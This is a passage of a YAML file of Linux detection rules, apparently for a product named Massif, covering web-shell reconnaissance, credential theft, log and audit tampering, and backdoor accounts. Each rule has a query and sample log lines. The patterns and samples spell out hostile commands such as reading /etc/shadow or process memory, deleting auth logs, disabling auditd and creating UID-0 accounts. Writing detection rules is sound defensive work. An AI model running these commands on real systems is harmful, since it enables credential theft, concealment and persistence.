      and process.executable like ("*/sh", "*/bash", "*/dash", "*/zsh", "*/ash", "*/busybox")
      and not process.command_line like ("*sendmail*", "*pg_wal/*", "*pgbackrest*", "*wal-g*", "*barman*", "*locale -a*", "*wsrep_*",
      "*convert *", "*ffmpeg*", "*exiftool*", "*stty *", "*rotatelogs*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: command, process.executable: /usr/bin/dash, process.parent.executable: /usr/sbin/php-fpm8.2}
        alarms: [web-1]
      - lines:
          - fields: {event.dataset: linux.sysmon, host.name: web-1, event.action: command, process.executable: /usr/bin/dash, process.parent.executable: /usr/sbin/cron}
        alarms: []

  - id: linux-service-account-explores
    version: 1
    title: Web server's account explores the host
    description: >-
      Applications rarely ask who they are or open raw connections, but someone with a web shell does so first. Find the request of that
      second, and look for new files in the web root.
    severity: high
    attack: [T1505.003, T1033]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (user.name in (www-data, apache, nginx, http, wwwrun, tomcat)
      or user.id in (33, 48)) and (process.executable like ("*/whoami", "*/nc", "*/nc.*", "*/ncat", "*/socat", "*/ifconfig", "*/netstat",
      "*/w", "*/who") or process.command_line like ("id", "*sh -c id", "*sh -c whoami", "*uname -a*", "*cat /etc/passwd*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - 'node=web-1 type=SYSCALL msg=audit(1796119200.100:7): syscall=59 success=yes uid=33 exe="/usr/bin/whoami"'
        alarms: [web-1]
      - lines:
          - 'node=web-1 type=SYSCALL msg=audit(1796119200.100:7): syscall=59 success=yes uid=1000 exe="/usr/bin/whoami"'
        alarms: []

  - id: linux-shell-disguised
    version: 1
    title: Shell copied, or process named like a kernel thread
    description: >-
      A shell under another name evades monitoring, and can become a setuid backdoor. Examine the copy or the process.
    severity: medium
    attack: [T1036.003, T1036.005]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*cp */bin/*sh *"
      and process.command_line matches "\\bcp (-[a-z]+ )*(/usr)?/bin/(ba|da|z)?sh (/tmp/|/var/tmp/|/dev/shm/|/home/|[.])")
      or process.command_line like ("*exec -a [*", "*exec -a ?[*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /bin/bash /tmp/crond'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /bin/bash /srv/jail/bin/'
        alarms: []

  # Credentials
  - id: passwords-read
    version: 2
    title: /etc/shadow read or copied
    description: >-
      The password hashes in /etc/shadow can be cracked offline. If the access was not authorized, change all passwords on this host.
    severity: high
    attack: [T1003.008]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*/etc/shadow*", "*/etc/gshadow*", "*/etc/master.passwd*", "*/etc/security/opasswd*")
      and process.command_line matches
      "\\b(cat|tac|nl|cp|less|more|head|tail|scp|rsync|base64|xxd|od|strings|e?grep|g?awk|cut|tar|zip|dd|curl|nc) [^;|&]*/etc/")
      or process.command_line like ("*unshadow *", "*getent shadow"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: cp /etc/shadow /tmp/s}
        alarms: [web-1 alice, db-1]
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/ls -l /etc/shadow'
          - '<85>Dec  1 10:00:02 web-1 sudo:      bob : user NOT in sudoers ; TTY=pts/1 ; PWD=/home/bob ; USER=root ; COMMAND=/usr/bin/cat /etc/shadow'
        alarms: []

  - id: linux-private-keys
    version: 1
    title: Private SSH keys read or searched for
    description: >-
      A stolen key gives access to every host that trusts it. If its owner did not do this, replace the key.
    severity: medium
    attack: [T1552.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*.ssh/id_*", "*ssh_host_*")
      and process.command_line matches
      "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) [^;|&]*(/id_[a-z0-9*]+|ssh_host_[a-z0-9]+_key)($|[ ;&|'])"
      and not process.command_line like "* -i *")
      or process.command_line like ("*find * -*name *id_rsa*", "*find * -*name *id_ed25519*", "*find * -*name *id_?dsa*",
      "*find * -*name *id_dsa*", "*grep -*r*private key*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /home/bob/.ssh/id_ed25519'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /home/bob/.ssh/id_ed25519.pub'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/scp -i /root/.ssh/id_rsa a db-1:'
        alarms: []

  - id: linux-credential-files
    version: 1
    title: Stored credentials read or copied
    description: >-
      These files hold passwords or tokens for clouds, clusters, databases or websites. If their owner did not do this, revoke them.
    severity: medium
    attack: [T1552.001, T1555]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*.aws/credentials*", "*.azure/*", "*gcloud/credentials*", "*application_default_credentials*",
      "*.docker/config.json*", "*.git-credentials*", "*.netrc*", "*.pgpass*", "*.my.cnf*", "*.vault-token*", "*/logins.json*", "*/key4.db*",
      "*/Login Data*", "*/keyrings/login*", "*/krb5cc_*", "*/krb5.keytab*", "*secrets.tdb*")
      and process.command_line matches "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) |\\bfind .*name "
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /home/bob/.git-credentials /tmp/g'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chmod 600 /home/bob/.pgpass'
        alarms: []

  - id: linux-password-search
    version: 1
    title: Files searched for passwords
    description: >-
      Intruders search configuration files and process environments for credentials. Change those that the search would have found.
    severity: medium
    attack: [T1552.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*grep *passw*", "*grep *secret*", "*grep *api_key*")
      and process.command_line matches "grep (.* )?(-[a-zA-Z]*[rR]|--recursive)"
      and process.command_line matches " /(etc|home|root|opt|srv|var/www|var)?/?($|[ ;&|'])")
      or process.command_line like "*/proc/\\*/environ*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep -rIl secret /home'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/grep -r password /var/log'
        alarms: []

  - id: linux-history-read
    version: 1
    title: Shell history read
    description: >-
      A history can contain passwords that were typed into commands. Check whether the reader owns it.
    severity: low
    attack: [T1552.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*.bash_history*", "*.zsh_history*", "*.mysql_history*", "*.psql_history*")
      and process.command_line matches "\\b(cat|less|more|strings|grep|cp|tar) [^>;|&]*_history"
      and not process.command_line like "*/dev/null *"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /home/bob/.bash_history'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ls -l /home/bob/.bash_history'
        alarms: []

  - id: linux-memory-read
    version: 1
    title: Memory of a process read or traced
    description: >-
      The memory and system calls of processes such as sshd contain passwords and keys. Confirm that someone was debugging, or change the
      credentials that the process holds.
    severity: medium
    attack: [T1003.007, T1055.008]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*/proc/*/mem*", "*/proc/kcore*", "*/dev/mem*")
      and process.command_line matches "\\b(dd|cat|strings|grep|xxd) .*/(proc/[^/ ]+/mem|proc/kcore|dev/mem)\\b")
      or (process.command_line like "*gcore *" and process.command_line matches "(^|[/;&|(']|-c |sudo |nohup ) ?gcore ")
      or process.command_line like ("*gdb *dump*memory*", "*gdb *dlopen*", "*strace *-p*sshd*", "*mimipenguin*", "*lazagne*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/dd if=/proc/812/mem of=/tmp/m'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /proc/meminfo'
        alarms: []

  - id: linux-keystrokes-logged
    version: 1
    title: Keyboard input recorded
    description: >-
      The command captures what users type, including passwords. Remove it, and change the passwords of those who have used the host.
    severity: high
    attack: [T1056.001]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*cat /dev/input/event*", "*xinput test *", "*xinput test-xi2*", "*logkeys *-s*",
      "*bpftrace*pam_get_authtok*", "*alias sudo=*read *", "*alias ssh=*strace*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xinput test 9'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/xinput list'
        alarms: []

  - id: linux-metadata-credentials
    version: 1
    title: Cloud instance's credentials requested by hand
    description: >-
      Cloud tools fetch these credentials themselves, so a manual request suggests theft. Check from where the instance's role has been used
      since.
    severity: medium
    attack: [T1552.005]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*curl *", "*wget *") and process.command_line like ("*/security-credentials*",
      "*/service-accounts/*/token*", "*/metadata/identity/oauth2/token*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl metadata.example/computeMetadata/v1/instance/service-accounts/default/token'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/curl metadata.example/latest/meta-data/hostname'
        alarms: []

  - id: linux-pod-token-read
    version: 1
    title: Kubernetes credentials read by hand
    description: >-
      The token or key gives access to the cluster. Review its use in the Kubernetes audit log, and add an exception for scripts that need
      it.
    severity: medium
    attack: [T1528, T1552.007]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/serviceaccount/token*", "*/var/lib/kubelet/pods/*token*", "*/etc/kubernetes/pki/*.key*")
      and process.command_line matches "\\b(cat|less|more|head|tail|cp|scp|base64|xxd|strings|tar|zip|grep) "
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /run/secrets/kubernetes.io/serviceaccount/token'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cat /run/secrets/kubernetes.io/serviceaccount/namespace'
        alarms: []

  - id: linux-password-attack-tool
    version: 1
    title: Tool for guessing, cracking or relaying passwords
    description: >-
      The host is being used to attack accounts. Unless this is an agreed test, isolate it, and review the logins at the targets.
    severity: high
    attack: [T1110, T1557]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*hydra *", "*medusa *", "*ncrack *", "*patator *", "*hashcat *", "*john *", "*kerbrute *",
      "*crackmapexec *", "*netexec *", "*responder*")
      and process.command_line matches
      "(?i)(^|[/;&|(']|-c |sudo |nohup ) ?(hydra|medusa|ncrack|patator|hashcat|john|kerbrute|crackmapexec|netexec|responder([.]py)?) (.* )?(-[plmai] |--wordlist|userenum)"
      and not process.command_line like "*/home/john *")
      or process.command_line like ("*ntlmrelayx*", "*secretsdump*", "*GetUserSPNs*", "*GetNPUsers*", "*rockyou.txt*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/hydra -l root -P words.txt ssh://db-1'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod john -a -G staff'
        alarms: []

  # Traces and defenses
  - id: log-deleted
    version: 2
    title: System or authentication log deleted or truncated
    description: >-
      A log file such as auth.log, wtmp or audit.log was deleted or overwritten. Review the logins that Massif recorded for
      this host before the command.
    severity: high
    attack: [T1685.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*/var/log*"
      and (process.command_line matches
      "(\\b(rm|shred|truncate|unlink|cp /dev/null|ln -sf /dev/null|sed -i) [^;|&]*|[^>]> ?|of=)/var/log/(auth[.]log|secure|syslog|messages|wtmp|btmp|lastlog|audit(/audit[.]log)?/?)($|[ ;&'])"
      or process.command_line matches "\\b(rm|shred) [^;|&]*/var/log(/|/[*]|/[*][.]log|/journal/?[*]?)?($|[ ;&'])"))
      or (process.command_line like "*--vacuum-*" and process.command_line matches "--vacuum-(time=[0-9]s?|size=[0-9][KM]?)($|[ ;&'])"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm -f /var/log/auth.log'
          - '<85>Dec  1 10:00:01 web-2 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/truncate -s 0 /var/log/wtmp'
          - fields: {event.dataset: auditd, host.name: db-1, process.command_line: rm -f /var/log/syslog}
        alarms: [web-1 alice, web-2 alice, db-1]
      - lines: # Room for new ones.
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/rm /var/log/syslog.4.gz'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/less /var/log/auth.log'
        alarms: []

  - id: linux-history-removed
    version: 1
    title: Shell history deleted or turned off
    description: >-
      Someone hides the commands of a session. Review what Massif recorded for the session, and ask the owner of the account.
    severity: medium
    attack: [T1070.003, T1690]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*_history*"
      and process.command_line matches
      "(\\b(rm|shred|truncate|unlink) [^;|&]*|/dev/null |[^>]> ?)[^ ]*[.](bash|zsh|sh|ash|mysql|python)_history")
      or (process.command_line like ("*history*", "*HIST*")
      and process.command_line matches "\\bhistory -c|set [+]o history|unset HISTFILE|HISTFILE=/dev/null|HIST(FILE)?SIZE=0\\b"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/shred -u /root/.bash_history'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/wc -l /root/.bash_history'
        alarms: []

  - id: linux-file-time-forged
    version: 1
    title: Time of a file set by hand
    description: >-
      Intruders backdate files to hide them among old ones. Compare the file's change time, which stat shows, with its modification time.
    severity: low
    attack: [T1070.006]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like "*touch -*"
      and process.command_line matches
      "\\btouch (-[acm]+ )*(-[acm]*[rtd]|--reference|--date)\\b.* /(bin|sbin|lib|usr|etc|root|home|tmp|var/www|var/tmp|dev/shm)/"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/touch -t 202001010000 /var/www/a.php'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/touch /var/www/a.php'
        alarms: []

  - id: linux-protection-disabled
    version: 1
    title: Security or logging agent stopped by a command
    description: >-
      Intruders stop what would report them. Confirm the change with the account's owner, and start the agent again.
    severity: high
    attack: [T1685]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*falcon-sensor*", "*falco*", "*wazuh*", "*ossec*", "*osquery*", "*mdatp*", "*sentinelone*",
      "*cbagent*", "*cbdaemon*", "*elastic-agent*", "*auditbeat*", "*sysmon*", "*clamav-daemon*", "*fail2ban*", "*crowdsec*", "*tetragon*",
      "*massif-agent*", "*rsyslog*", "*syslog-ng*", "*systemd-journald*", "*aliyun*")
      and process.command_line matches
      "\\b(systemctl (.* )?(stop|disable|mask|kill)|pkill|killall|(apt|apt-get|yum|dnf) (.* )?(remove|purge|erase)|chkconfig) |\\bservice [^ ]+ stop|init[.]d/[^ ]+ stop"
      and not process.command_line like ("*HUP*", "*USR1*")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl disable --now wazuh-agent'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl restart wazuh-agent'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl kill -s HUP rsyslog.service'
        alarms: []

  - id: linux-audit-disabled
    version: 1
    title: Linux auditing turned off
    description: >-
      Later commands on this host may not be recorded. Turn auditing on again, and review the session that ran the command.
    severity: high
    attack: [T1685.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*auditctl *" and process.command_line matches "auditctl (-e ?0|-D|-a (never,task|task,never))\\b")
      or (process.command_line like "*auditd*"
      and process.command_line matches
      "\\b(systemctl (.* )?(stop|disable|mask|kill)|pkill|killall|(apt|apt-get|yum|dnf) (.* )?(remove|purge|erase)|chkconfig) |\\bservice [^ ]+ stop|init[.]d/[^ ]+ stop"
      and not process.command_line like ("*HUP*", "*USR1*"))
      or (process.command_line like "*/etc/audit/*" and process.command_line matches "(\\brm [^;|&]*|[^>]> ?)/etc/audit/"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/auditctl -D'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/service auditd stop'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/auditctl -e 1'
        alarms: []

  - id: linux-access-control-disabled
    version: 1
    title: SELinux, AppArmor or a kernel protection turned off
    description: >-
      Exploits and malware work more easily without it. Find out why it was turned off, and turn it on again.
    severity: medium
    attack: [T1685]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and (process.command_line like ("*setenforce 0*", "*setenforce permissive*", "*sed *SELINUX=disabled*", "*> */selinux/enforce*",
      "*aa-teardown", "*aa-disable /*", "*systemctl stop apparmor*", "*systemctl disable*apparmor*", "*service apparmor stop*",
      "*randomize_va_space=0*", "*echo 0*randomize_va_space*", "*ptrace_scope=0*", "*echo 0*ptrace_scope*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/sysctl -w kernel.randomize_va_space=0'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/setenforce 1'
        alarms: []

  - id: linux-firewall-disabled
    version: 1
    title: Host firewall turned off or emptied
    description: >-
      The host may accept any connection. Restore the rules, and confirm the change with the account's owner.
    severity: medium
    attack: [T1686]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like "*tables*"
      and process.command_line matches "\\bip6?tables(-[a-z]+)? (-w )?(-F|--flush)( INPUT| OUTPUT)? *($|[;&|'])")
      or process.command_line like ("*nft flush ruleset*", "*ufw disable*", "*ufw --force disable*", "*ufw logging off*")
      or (process.command_line like ("*firewalld*", "*ufw*", "*iptables*", "*nftables*")
      and process.command_line matches
      "\\bsystemctl (stop|disable|mask) (--now )?(firewalld|ufw|iptables|nftables)\\b|\\bservice (firewalld|ufw|iptables) stop"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/ufw disable'
          - '<85>Dec  1 10:00:00 web-2 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/systemctl stop firewalld'
        alarms: [web-1 alice, web-2 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/iptables -F f2b-sshd'
        alarms: []

  - id: linux-file-locked
    version: 1
    title: Immutable attribute set or removed
    description: >-
      Malware locks its files with this attribute, and unlocks those that it wants to change. Examine the file.
    severity: medium
    attack: [T1222.002]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like "*chattr *" and process.command_line matches "\\bchattr (-[RVf]+ )*[-+][a-zA-Z]*i"
      and not process.command_line like "*/etc/resolv.conf*"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chattr +i /var/spool/cron/root'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/chattr +C /var/lib/images'
        alarms: []

  - id: linux-process-hidden
    version: 1
    title: Process hidden by a mount
    description: >-
      A directory mounted over /proc/PID hides the process from ps and top. Find the mount in /proc/mounts, remove it, and examine the
      process.
    severity: high
    attack: [T1564]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like "*mount */proc/*"
      and process.command_line matches "\\bmount (.* )?(--bind|-B|-o bind|-t tmpfs) .* /proc/([0-9]+|[$][^ /]+)($|[ ;&|'])"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/mount --bind /tmp/e /proc/812'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/mount --bind /proc /mnt/proc'
        alarms: []

  - id: linux-certificate-trusted
    version: 1
    title: Root certificate added
    description: >-
      The holder of its key can intercept this host's TLS connections. Check that the certificate is your organization's.
    severity: low
    attack: [T1553.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/ca-certificates/*", "*/ca-trust/source/*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/(usr/local/share/ca-certificates|etc/pki/ca-trust/source)/"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp ca.crt /usr/local/share/ca-certificates/'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/ls /usr/local/share/ca-certificates/'
        alarms: []

  # Persistence
  - id: linux-root-account
    version: 1
    title: Command gives an account UID 0
    description: >-
      Such an account is a second root, and a common backdoor. Lock it, and review the session that ran the command.
    severity: high
    attack: [T1136.001, T1098]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*useradd *", "*usermod *", "*adduser *")
      and process.command_line matches "\\b(useradd|usermod|adduser) ([^;|&]* )?(-o?u ?|--uid[ =])0\\b"
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod -ou 0 bob'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/useradd -u 1000 -g 0 app'
        alarms: []

  - id: linux-account-file-written
    version: 1
    title: Account database edited directly
    description: >-
      Writing to /etc/passwd or /etc/shadow adds an account or password without the usual log lines. Compare the files with their backups.
    severity: high
    attack: [T1136.001, T1098]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like ("*/etc/passwd*", "*/etc/shadow*")
      and process.command_line matches
      "(> ?|\\b(tee( -a)?|sed -i.*|(cp|mv|ln|install) (.* )?[^- ][^ ]*) | -[oO] )/etc/(passwd|shadow)($|[ ;&|'])"
      and not process.command_line like ("*cat /etc/*", "*unshadow*", "*grep *", "*tar *")
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/tee -a /etc/passwd'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/cp /etc/passwd /etc/passwd.bak'
        alarms: []

  - id: linux-system-account-opened
    version: 1
    title: System account given a shell, or a password removed
    description: >-
      Nobody watches the logins of such an account. Undo the change, and check the account's SSH keys.
    severity: medium
    attack: [T1098, T1078.003]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line like ("*usermod *", "*chsh *")
      and process.command_line matches "\\b(usermod|chsh) .*(-s|--shell)[ =][^ ]*/(ba|da|z)?sh\\b"
      and process.command_line matches " (nobody|daemon|bin|sys|sync|games|lp|mail|news|www-data|apache|nginx|mysql|redis)($|[ ;&|'])")
      or (process.command_line like "*passwd -d *" and process.command_line matches "\\bpasswd -d "))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod -s /bin/bash nobody'
        alarms: [web-1 alice]
      - lines:
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/sbin/usermod -s /bin/bash bob'
          - '<85>Dec  1 10:00:00 web-1 sudo: alice : PWD=/ ; USER=root ; COMMAND=/usr/bin/gpasswd -d bob staff'
        alarms: []

  - id: root-key-added
    version: 2
    title: SSH keys of root changed
    description: >-
      A key in this file gives access as root even after all passwords are reset. Review /root/.ssh/authorized_keys.
    severity: high
    attack: [T1098.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and ((process.command_line contains "/root/.ssh/authorized_keys" and process.command_line like ("*tee *", "*cp * /root/*",
      "*mv * /root/*", "*install *", "*sed -i*", "*>*/root/*", "*/vi *", "*/vim *", "*/nano *", "vi *", "vim *", "nano *"))
      or (labels.path_type == CREATE and process.executable like ("*sh", "*/tee") and file.path like "/root/.ssh/authorized_keys*"))
    key: [host.name?, user.name?]
    examples:
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee -a /root/.ssh/authorized_keys'
        alarms: ['web-1 alice']
      - lines:
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/cat /root/.ssh/authorized_keys'
          - '<85>Dec  1 10:00:01 web-1 sudo:    alice : TTY=pts/0 ; PWD=/home/alice ; USER=root ; COMMAND=/usr/bin/tee /home/bob/.ssh/authorized_keys'
        alarms: []

  - id: linux-key-appended
    version: 1
    title: SSH key added to an account
    description: >-
      The key gives access even after the password is reset. Confirm it with the account's owner.
    severity: low
    attack: [T1098.004]
    where: >-
      event.dataset in (auditd, sudo, cron, linux.sysmon) and event.outcome != failure
      and process.command_line like "*authorized_keys*"
      and process.command_line matches "(>> ?|\\btee -a |\\b(curl|wget) .*-[oO] )[^ ]*authorized_keys"
